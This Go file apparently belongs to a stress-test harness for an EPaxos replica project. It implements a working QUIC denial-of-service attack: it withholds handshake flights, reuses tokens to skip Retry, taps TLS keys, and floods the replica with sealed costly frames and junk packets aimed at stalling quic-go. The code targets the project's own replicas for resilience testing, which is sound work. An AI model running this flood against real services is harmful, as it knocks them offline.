//go:build linux

package process

import (
	"bytes"
	"context"
	"crypto/tls"
	"net"
	"slices"
	"sync"
	"sync/atomic"
	"time"

	"github.com/quic-go/quic-go"

	"github.com/epaxos/epaxos/internal/identity"
)

// A refused connection only ends when quic-go has handled the 32 packets that are queued behind the end of its handshake.
// Each of them can make it wait for time slices, which takes long while the processors are busy. Use -nice=0.

func init() {
	for i, protocol := range []string{identity.CallProtocol, identity.ClientProtocol} {
		refused := flood{conns: 2, run: func(a *attacker, addr string) { a.leaveRefusedConns(addr, protocol) }}.atFirst()
		floods := []flood{refused, countingReads.atFirst(), pings.atFirst()}
		attacks = append(attacks, attack{[]string{"refused-calls", "refused-clients"}[i], deleteKeys(30_000, 20), floods})
	}
}

// withheldFlight is a socket that keeps back the last flight of its handshake.
type withheldFlight struct {
	net.PacketConn
	bufferSetter
	mu      sync.Mutex
	keys    tappedConn
	firstID []byte
	id      *[connIDBytes]byte
	flight  [][]byte
	costly  []byte
	ready   chan struct{}
	muted   bool
}

func (w *withheldFlight) SetWriteBuffer(int) error { return nil }

func (w *withheldFlight) Write(line []byte) (int, error) {
	w.mu.Lock()
	defer w.mu.Unlock()
	return w.keys.Write(line)
}

func (w *withheldFlight) WriteTo(p []byte, to net.Addr) (int, error) {
	w.mu.Lock()
	defer w.mu.Unlock()
	switch {
	case w.muted || p[0]&0x80 == 0:
	case w.keys.out.aead == nil:
		if w.firstID == nil {
			w.firstID = slices.Clone(p[6:][:p[5]])
		}
		return w.PacketConn.WriteTo(p, to)
	case p[5] == connIDBytes:
		w.id, w.flight = new([connIDBytes]byte(p[6:])), append(w.flight, slices.Clone(p))
		if len(w.flight) == 1 {
			close(w.ready)
		}
	}
	return len(p), nil
}

// reusedToken reuses a token, so that the replica sends no Retry and accepts our own first ID.
type reusedToken struct {
	token atomic.Pointer[quic.ClientToken]
}

func (l *reusedToken) Pop(string) *quic.ClientToken      { return l.token.Load() }
func (l *reusedToken) Put(_ string, t *quic.ClientToken) { l.token.CompareAndSwap(nil, t) }

const (
	costlyPacketCount = 44
	// refusedAddrCount is too low to take all slots for handshakes, which is a known exception (docs/limits.md).
	refusedAddrCount = 4
)

var (
	refusedBatches atomic.Int64
	addrTokens     [refusedAddrCount]reusedToken
)

// leaveRefusedConns completes a batch of handshakes at once, and follows each with costly packets and with junk.
func (a *attacker) leaveRefusedConns(addr, protocol string) {
	n := int(refusedBatches.Add(1)) % refusedAddrCount
	from, remote := net.IPv4(127, 0, 0, byte(3+n)), orExit(net.ResolveUDPAddr("udp", addr))
	dial := func(socket net.PacketConn, w *withheldFlight) (*quic.Transport, *quic.Conn, error) {
		config := a.profile.TLS.Clone()
		config.NextProtos, config.CurvePreferences = []string{protocol}, []tls.CurveID{tls.X25519}
		if w != nil {
			config.KeyLogWriter = w
		} else {
			config.NextProtos = a.profile.TLS.NextProtos
		}
		ctx, cancel := context.WithTimeout(context.Background(), 2*time.Second)
		defer cancel()
		transport := &quic.Transport{Conn: socket, ConnectionIDLength: connIDBytes}
		conn, err := transport.Dial(ctx, remote, config, &quic.Config{TokenStore: &addrTokens[n]})
		return transport, conn, err
	}
	if addrTokens[n].token.Load() == nil {
		socket := orExit(listenNear(addr, from))
		transport, conn, err := dial(socket, nil)
		if err == nil {
			time.Sleep(100 * time.Millisecond)
			conn.CloseWithError(0, "")
		}
		transport.Close()
		socket.Close()
	}

	batch := make([]*withheldFlight, 20) // they share the time slice of their address
	var dialing sync.WaitGroup
	for i := range batch {
		dialing.Go(func() {
			socket := orExit(listenNear(addr, from))
			w := &withheldFlight{PacketConn: socket, bufferSetter: socket, ready: make(chan struct{})}
			transport, _, err := dial(w, w)
			if err == nil {
				select {
				case <-w.ready:
					time.Sleep(3 * time.Millisecond)
				case <-time.After(time.Second):
				}
			}
			w.mu.Lock()
			w.muted = true
			w.mu.Unlock()
			transport.Close()
			if w.id == nil {
				a.failed.Add(1)
				socket.Close()
				return
			}
			a.connects.Add(1)
			batch[i] = w
			for number := range uint32(costlyPacketCount) {
				frames := bytes.Repeat([]byte{retireIDFrame, 3}, 65) // the longest wait, which costs quic-go nothing
				for i := range uint32(212) {
					offset := 64 + 212*number + i
					frames = append(frames, streamFrame, 0, 0x40|byte(offset>>8), byte(offset), 1, 7)
				}
				w.costly = append(w.costly, w.keys.out.seal(*w.id, 100+number, frames)...)
			}
		})
	}
	dialing.Wait()
	batch = slices.DeleteFunc(batch, func(w *withheldFlight) bool { return w == nil })
	for _, w := range batch {
		for _, p := range w.flight {
			w.PacketConn.WriteTo(p, remote)
		}
		sendPackets(w.PacketConn.(*net.UDPConn), remote, w.costly, len(w.costly)/costlyPacketCount, 1_000_000)
	}
	for _, w := range batch {
		if len(w.firstID) != connIDBytes {
			packet := slices.Concat([]byte{0xe0, 0, 0, 0, 1, byte(len(w.firstID))}, w.firstID, make([]byte, 20))
			sendPackets(w.PacketConn.(*net.UDPConn), remote, bytes.Repeat(packet, 256), len(packet), 30_000)
			time.Sleep(2 * time.Millisecond)
			a.applied.Add(1)
		}
		w.Close()
	}
}
